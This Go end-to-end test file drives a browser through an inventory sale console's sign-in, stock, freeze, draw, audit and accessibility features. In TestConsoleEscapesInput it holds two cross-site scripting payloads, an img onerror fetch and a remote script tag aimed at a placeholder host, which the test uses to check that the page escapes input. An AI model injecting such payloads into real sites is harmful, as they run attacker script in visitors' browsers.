package e2e

import (
	"crypto/rand"
	"encoding/json"
	"fmt"
	"net/url"
	"os"
	"os/exec"
	"path/filepath"
	"strings"
	"testing"
	"time"

	"github.com/chromedp/chromedp"
	"github.com/chromedp/chromedp/kb"
	"golang.org/x/sync/errgroup"

	"holdfast/api/access"
	"holdfast/api/operator"
	"holdfast/client"
	"holdfast/cmd/holdfast/fleettest"
	"holdfast/internal/testkit/browsertest"
	"holdfast/internal/testkit/longtest"
	"holdfast/internal/testkit/waittest"
)

const needsBrowser = "starts Chromium"

// consoleNode is a node with one API key for each role.
type consoleNode struct {
	url    string
	keys   map[access.Role]string
	client *client.Client // with the admin key
}

func launchConsole(t *testing.T) consoleNode {
	t.Helper()
	c := consoleNode{keys: make(map[access.Role]string)}
	var entries string
	for _, role := range []access.Role{access.RoleAdmin, access.RoleSupport, access.RoleRead, access.RoleView, access.RoleOrder} {
		c.keys[role] = "hf_" + rand.Text()
		entry, err := access.KeyFileLine(access.Caller{Name: string(role) + "-key", Role: role}, c.keys[role])
		if err != nil {
			t.Fatal(err)
		}
		entries += entry + "\n"
	}
	file := filepath.Join(t.TempDir(), "keys.yaml")
	if err := os.WriteFile(file, []byte(entries), 0o600); err != nil {
		t.Fatal(err)
	}
	n := launch(t, t.TempDir(), "--api-keys", file)
	plain, err := client.New(client.Config{Addr: n.Ready.HTTP, AdminAddr: n.Ready.Admin, APIKey: c.keys[access.RoleAdmin]})
	if err != nil {
		t.Fatal(err)
	}
	t.Cleanup(plain.Close)
	c.url, c.client = "http://"+n.Ready.Admin+"/", plain.Retrying(client.RetryPolicy{})
	return c
}

func (b *browser) signIn(key string) {
	b.t.Helper()
	b.Await("h1", "Sign in")
	b.Eval("document.getElementById('key').value = ''")
	b.TypeInto("#key", key+kb.Enter)
}

// act opens the dialog of an action, submits it with a reason, and waits for the notice.
func (b *browser) act(button, reason, notice string) {
	b.t.Helper()
	b.Press(button)
	b.TypeInto("[name=reason]", reason)
	b.submitUntilDone(notice)
}

// sell places n orders for new users and pays for every fourth.
func (b *browser) sell(c *client.Client, sku string, n int) {
	b.t.Helper()
	ctx := waittest.Context(b.t)
	var buyers errgroup.Group
	buyers.SetLimit(16)
	for i := range n {
		buyers.Go(func() error {
			user := rand.Text()
			placed, err := c.PlaceOrder(ctx, user, client.NewOrder{SKU: sku, User: user})
			if client.IsRefused(err) {
				return nil
			}
			if err == nil && i%4 == 0 {
				_, err = c.Confirm(ctx, placed.ID, client.Charge{PaymentID: user})
			}
			return err
		})
	}
	b.Must(buyers.Wait())
}

// loseResponse lets the next request whose address has the suffix reach the node, and then drops
// its response.
const loseResponse = `(suffix) => {
	const send = fetch;
	window.fetch = async (path, options) => {
		const response = await send(path, options);
		if (!path.endsWith(suffix)) return response;
		window.fetch = send;
		throw new TypeError('connection lost');
	};
}`

// The page follows a sale to the figures of "sku get", and its actions reach the audit log.
func TestConsole(t *testing.T) {
	longtest.Skip(t, needsBrowser)
	b, node := newBrowser(t), launchConsole(t)
	node.url = belowPrefix(t, "/ops", node.url)
	b.Open(node.url)
	b.signIn("hf_wrong")
	b.Await(".error", "does not accept this key")
	b.signIn(node.keys[access.RoleAdmin])
	b.Await("main", "No sale to show yet")
	b.Photograph("No sale")

	_, err := node.client.CreateSKU(waittest.Context(t), client.SKUSpec{SKU: "sneaker", Stock: 1000, HoldTTLMS: 3_600_000, Hot: true})
	b.Must(err)
	b.Await("#equation", "stock 1,000 = available 1,000 + held 0 + sold 0")
	b.sell(node.client, "sneaker", 400)
	b.Await("#equation", "available 600 + held 300 + sold 100")
	b.sell(node.client, "sneaker", 607)
	b.Await("#state", "sold out for now")
	b.Await(".refusal", "Sold out, holds may expire7")
	b.Await(".area-label", "held")

	get := exec.Command(program(t), "sku", "get", "sneaker", "-o", "json", "--admin-addr", node.url, "--timeout", "1m")
	get.Env = append(os.Environ(), "HOLDFAST_API_KEY="+node.keys[access.RoleAdmin])
	out, err := get.Output()
	b.Must(err)
	var sku client.SKU
	b.Must(json.Unmarshal(out, &sku))
	b.Await("#equation", fmt.Sprintf("stock 1,000 = available %d + held %d + sold %d", sku.Available, sku.Held, sku.Sold))

	b.act("#freeze", "bots in the queue", "sneaker is frozen")
	b.Await("#state", "frozen")

	b.Press("#adjust")
	b.TypeInto("[name=delta]", "-1")
	b.TypeInto("[name=reason]", "damaged"+kb.Enter)
	b.Await("dialog .error", "Fewer units are available")
	browsertest.Run(b.Browser, chromedp.KeyEvent(kb.Escape))
	b.Eval("(%s)('/adjustments')", loseResponse)
	b.Press("#adjust")
	b.TypeInto("[name=delta]", "50")
	b.TypeInto("[name=reason]", "second pallet"+kb.Enter)
	b.awaitNotice("The stock of sneaker is now")
	sku, err = node.client.SKU(waittest.Context(t), "sneaker")
	if err != nil || sku.Stock != 1050 || !sku.Frozen {
		t.Errorf("after a freeze and a retried adjustment by 50: %+v, %v", sku, err)
	}
	checkClosedAdjustment(b)

	b.Open(node.url + "#audit") // The key survives a reload.
	b.Await("tbody tr", "Freeze sneakerbots in the queue✓ doneadmin-key")
	b.Press("#sign-out")
	checkRoles(b, node)
	b.Press("#sign-out")
	b.signIn(node.keys[access.RoleRead])
	b.Await("nav", "Orders")
	checkExplain(b, node)
}

// checkClosedAdjustment closes the dialog while the outcome is unknown, and opens it again.
func checkClosedAdjustment(b *browser) {
	restore := helpDesk{browser: b}.loseResponses("/adjustments")
	b.Press("#adjust")
	b.TypeInto("[name=delta]", "7")
	b.TypeInto("[name=reason]", "found"+kb.Enter)
	b.Await("dialog .error", "The outcome is unknown")
	b.Press("dialog button[type=button]")
	restore()
	b.Press("#adjust")
	b.Await("dialog[open]:has([name=delta]:disabled) #submit", "Retry")
	b.Eval("document.querySelector('[name=delta]').dataset.shown = document.querySelector('[name=delta]').value")
	b.Await("dialog:has([data-shown='7'])", "Adjust the stock")
	b.submitUntilDone("The stock of sneaker is now 1,057")
	b.Press("#adjust")
	b.Await("dialog[open] #submit", "Adjust stock")
	b.Press("dialog button[type=button]")
}

// The page follows a draw from its first entry to its losses.
func TestConsoleShowsADraw(t *testing.T) {
	longtest.Skip(t, needsBrowser)
	t.Parallel()
	axe := browsertest.AxeSource(t)
	b := newBrowser(t)
	n := launch(t, t.TempDir())
	c := clientOf(t, n)
	ctx := waittest.Context(t)
	page := "http://" + n.Ready.Admin + "/"
	_, err := c.CreateSKU(ctx, client.SKUSpec{
		SKU: "ticket", Stock: 1, LimitPerUser: 1, HoldTTLMS: 3_600_000, ClosesAt: new(time.Now().Add(time.Hour).Truncate(time.Second)),
		Allocation: "raffle", WindowMS: 1, PublicSource: "the lottery",
		Waves: []client.Wave{{Name: "fans", AfterMS: new(int64(0)), Cap: 5, Incentive: 100}, {Name: "all", AfterMS: new(int64(1_800_000))}},
	})
	b.Must(err)
	b.Open(page + "#sale/ticket")
	b.Await("#state", "taking entries")
	b.Await("#steps .now", "starts with the first entry")
	b.Await(".allocation tbody", "fansopen5100allin ")
	for _, user := range []string{"ada", "bob"} { // If bob misses the window, he waits behind ada.
		_, err = c.PlaceOrder(ctx, user, client.NewOrder{SKU: "ticket", User: user, Wave: "fans", Waitlist: true})
		b.Must(err)
	}
	b.Await("#entries", "2 entries wait")
	b.Await("#steps .now", "waits for the public value")
	b.Await("#state", "entries go first")
	b.CheckAccessible(axe, "Draw")
	_, err = c.SubmitDraw(ctx, "ticket", "7")
	b.Must(err)
	b.Await("#entries", "1 entry waits")
	b.act("#end", "over", "has ended")
	b.Await("#entries", "0 entries wait")

	var facts string
	for _, user := range []string{"ada", "bob"} {
		b.Until("the entry's end is explained", func() bool {
			b.Open(page + "#orders/sku=ticket&q=" + user)
			b.Until("the search ends", func() bool { return b.Text(".verdict") != "" })
			return strings.Contains(b.Text(".timeline"), "Won") || strings.Contains(b.Text(".timeline"), "Lost")
		})
		facts += b.Text(".timeline")
	}
	for _, want := range []string{"Entered1 unit · wave fans · incentive 100", "Won1 unit", "Lost1 unit"} {
		if !strings.Contains(facts, want) {
			t.Errorf("the facts lack %q: %s", want, facts)
		}
	}
}

// checkExplain needs a frozen SKU named sneaker.
func checkExplain(b *browser, node consoleNode) {
	if _, err := node.client.PlaceOrder(waittest.Context(b.t), "late", client.NewOrder{SKU: "sneaker", User: "ada"}); client.CodeOf(err) != "frozen" {
		b.t.Fatal(err)
	}
	b.Open(node.url + "#orders/sku=sneaker&q=ada")
	b.Await("#verdict", "Sales frozen")
	b.Await(".summary", "ada sent 1 order")
	_, err := node.client.CreateSKU(waittest.Context(b.t), client.SKUSpec{SKU: "cap", Stock: 1, HoldTTLMS: 3_600_000})
	b.Must(err)
	b.Open(node.url + "#sale/cap")
	b.Await("#equation", "stock 1 =")
	_, err = node.client.PlaceOrder(waittest.Context(b.t), "cart", client.NewOrder{SKU: "cap", User: "ada"})
	b.Must(err)
	b.Press("nav a[href='#cluster']") // The Sale view hides orders during an alert.
	b.Await(".events", "ada: order held")
	b.Press(".events a")
	b.Await(".timeline", "Held1 unit")
	b.searchOrders("cart", "cap") // an idempotency key
	b.Await(".summary", "of ada holds 1 unit of cap")
}

// checkRoles starts on the sign-in page.
func checkRoles(b *browser, node consoleNode) {
	b.signIn(node.keys[access.RoleOrder])
	b.Await(".error", "role")
	b.Open(node.url + "#key=" + node.keys[access.RoleRead])
	b.Await(".error", "must have the role view")
	if kept := b.Eval("location.href + JSON.stringify(sessionStorage)"); strings.Contains(kept, "hf_") {
		b.t.Errorf("the page kept a rejected key: %s", kept)
	}
	b.Open(node.url + "#key=" + node.keys[access.RoleView])
	b.Await("#equation", "stock 1,057")
	if address, header := b.Eval("location.href"), b.Text("header"); address != node.url+"#sale" ||
		strings.Contains(header, "Adjust") || strings.Contains(header, "Audit") || strings.Contains(header, "Orders") {
		b.t.Errorf("a wall display at %s offers: %s", address, header)
	}
}

// Markup in a SKU's name or a reason stays text in every view and dialog.
func TestConsoleEscapesInput(t *testing.T) {
	longtest.Skip(t, needsBrowser)
	const name = `<img src=x onerror="fetch('//192.0.2.1/?a=%41#b')">`
	const reason = `<script src=//192.0.2.1/x></script>`
	b, n := newBrowser(t), launch(t, t.TempDir())
	c := clientOf(t, n)
	_, err := c.CreateSKU(waittest.Context(t), client.SKUSpec{SKU: name, Stock: 10, Hot: true})
	b.Must(err)
	b.Open("http://" + n.Ready.Admin + "/#sale/" + url.PathEscape(name))
	shows := func(selector, text string) {
		t.Helper()
		b.Await(selector, text)
		if found := b.Eval("document.querySelectorAll('body script, img:not(.brand img)').length"); found != "0" {
			t.Errorf("%s elements were injected near %s", found, selector)
		}
	}
	shows("h1", name)
	b.Await("#equation", "stock 10")
	b.Until("the dialog lists the SKU", func() bool { // A new SKU is listed after the next sample.
		browsertest.Run(b.Browser, chromedp.KeyEvent(kb.Escape))
		b.Press("#choose")
		b.Await("dialog[open]", "Choose a SKU")
		return strings.Contains(b.Text("dialog a"), name)
	})
	shows("dialog a", name)
	browsertest.Run(b.Browser, chromedp.KeyEvent(kb.Escape))
	b.Press("#freeze")
	shows("dialog h2", name)
	b.TypeInto("[name=reason]", reason+kb.Enter)
	b.awaitNotice(name)
	b.Await("#state", "frozen")
	b.Press("nav a[href='#audit']")
	shows("tbody tr", "Freeze "+name+reason)
	if _, err := c.PlaceOrder(waittest.Context(t), "k", client.NewOrder{SKU: name, User: reason}); client.CodeOf(err) != "frozen" {
		t.Fatal(err)
	}
	b.searchOrders(reason, name)
	shows(".summary", reason+" sent 1 order")
	if failed := b.Failed(); len(failed) > 0 {
		t.Errorf("failed requests: %q", failed)
	}
}

// axe-core accepts every view, and every action works with the keyboard alone.
func TestConsoleAccessibility(t *testing.T) {
	longtest.Skip(t, needsBrowser)
	axe, b := browsertest.AxeSource(t), newBrowser(t)
	b.Open(launchConsole(t).url)
	b.signIn("hf_wrong")
	b.Await(".error", "key")
	b.CheckAccessible(axe, "sign-in")

	f := fleettest.Start(t, fleettest.Options{})
	sku, c := f.CreateSKUs(1, 20)[0], f.Nodes[0].Retrying
	b.Open("http://" + f.Nodes[0].Addrs[1] + "/#sale/" + sku)
	b.Await(".plot", "available")
	b.sell(c, sku, 22)
	b.Await(".refusal", "Sold out")
	b.act("#freeze", "by keyboard", "is frozen")
	b.Await("#state", "frozen")
	b.CheckAccessible(axe, "Sale")
	b.act("#freeze", "by keyboard", "no longer frozen")
	b.Press("#adjust")
	b.TypeInto("[name=delta]", "5")
	b.CheckAccessible(axe, "dialog")
	b.TypeInto("[name=reason]", "by keyboard")
	b.submitUntilDone("is now 25")
	b.Await("#equation", "stock 25")
	b.act("#end", "by keyboard", "has ended")
	b.Await("#state", "ended")

	b.Press("nav a[href='#cluster']")
	b.Await(".facts", f.Nodes[0].Addrs[0])
	b.CheckAccessible(axe, "Cluster")
	b.act("#transfer-1", "by keyboard", "leads shard 1")
	b.Until("the dry run has steps", func() bool {
		for _, s := range f.Shards() {
			// Repeated if the plan is empty.
			_, _ = operator.Transfer(waittest.Context(t), c, s.ID, "n1")
		}
		browsertest.Run(b.Browser, chromedp.KeyEvent(kb.Escape))
		b.Press("#balance")
		b.Await("dialog[open]", "cluster")
		return strings.Contains(b.Text(".plan"), "shard")
	})
	b.submitUntilDone("Balancing has started")
	b.Await(".change", "balance")

	b.Press("nav a[href='#audit']")
	b.Await("tbody tr", "delta 5by keyboard✓ done")
	b.CheckAccessible(axe, "Audit log")

	// The sale has ended, so the order is refused.
	_, _ = c.PlaceOrder(waittest.Context(t), "late", client.NewOrder{SKU: sku, User: "ada"})
	f.Nodes[2].Kill()
	b.searchOrders("ada", sku)
	b.Await(".verdict", "The facts of n3 are missing")
	b.CheckAccessible(axe, "Refusals of a user")
}

// submitUntilDone repeats an action, which can time out on a busy machine.
func (b *browser) submitUntilDone(notice string) {
	b.t.Helper()
	b.Until("the action succeeds", func() bool {
		b.Press("#submit")
		b.Until("the node responds", func() bool { return b.Text("dialog[open] #submit") != "Sending…" })
		return b.Text("dialog[open]") == ""
	})
	b.awaitNotice(notice)
}

// virtualTime replaces the page's timers. They fire only in advance, until resume is called.
const virtualTime = `(() => {
	const real = { setTimeout, clearTimeout }, timers = new Map();
	let now = 0, last = 1e6;
	window.setTimeout = (run, ms) => (timers.set(++last, { run, at: now + ms }), last);
	window.clearTimeout = (id) => timers.delete(id) || real.clearTimeout.call(window, id);
	window.advance = (ms) => {
		const end = now + ms;
		for (;;) {
			const [id, timer] = [...timers].sort((a, b) => a[1].at - b[1].at)[0] ?? [];
			if (!timer || timer.at > end) break;
			now = timer.at;
			timers.delete(id);
			timer.run();
		}
		now = end;
	};
	window.resume = () => {
		window.setTimeout = real.setTimeout;
		for (const [id, timer] of timers) setTimeout(() => timers.delete(id) && timer.run(), timer.at - now);
	};
})()`

// The page reports a silent node within three seconds, links to the other nodes, and resumes.
func TestConsoleReconnects(t *testing.T) {
	longtest.Skip(t, needsBrowser)
	b, f := newBrowser(t), fleettest.Start(t, fleettest.Options{})
	sku := f.CreateSKUs(1, 100)[0]
	serving := f.Nodes[0]
	other := f.Nodes[1]
	b.Preload(virtualTime)
	// A paused node is the harder case: the connection stays open, and only a timer can notice.
	for _, fault := range []struct{ begin, end func() }{{serving.Pause, serving.Resume}, {serving.Kill, func() {}}} {
		// Without timers, the page polls only once.
		b.Until("the first poll shows the SKU", func() bool {
			b.Open("http://" + serving.Addrs[1] + "/#sale/" + sku)
			b.Until("the poll ends", func() bool { return b.Text(".sale, #outage") != "" })
			return strings.Contains(b.Text("#equation"), "available 100")
		})
		if outage := b.Text("#outage"); outage != "" {
			t.Fatalf("before the failure: %s", outage)
		}
		fault.begin()
		b.Eval("advance(3000)")
		if outage := b.Text("#outage"); !strings.Contains(outage, "n1 is not responding") {
			t.Fatalf("three seconds after the failure: %q", outage)
		}
		fault.end()
	}
	links := b.Eval("[...document.querySelectorAll('#outage a')].map((a) => a.href)")
	if want := fmt.Sprintf("http://%s/#sale/%s,http://%s/#sale/%[2]s", other.Addrs[1], sku, f.Nodes[2].Addrs[1]); links != want {
		t.Errorf("links %s, want %s", links, want)
	}
	b.Photograph("Outage")
	b.Eval("resume()")
	b.sell(other.Retrying, sku, 8)
	serving.Restart()
	b.Await("#equation", "available 92 + held 6 + sold 2")
	b.Until("the banner disappears", func() bool { return b.Text("#outage") == "" })
}
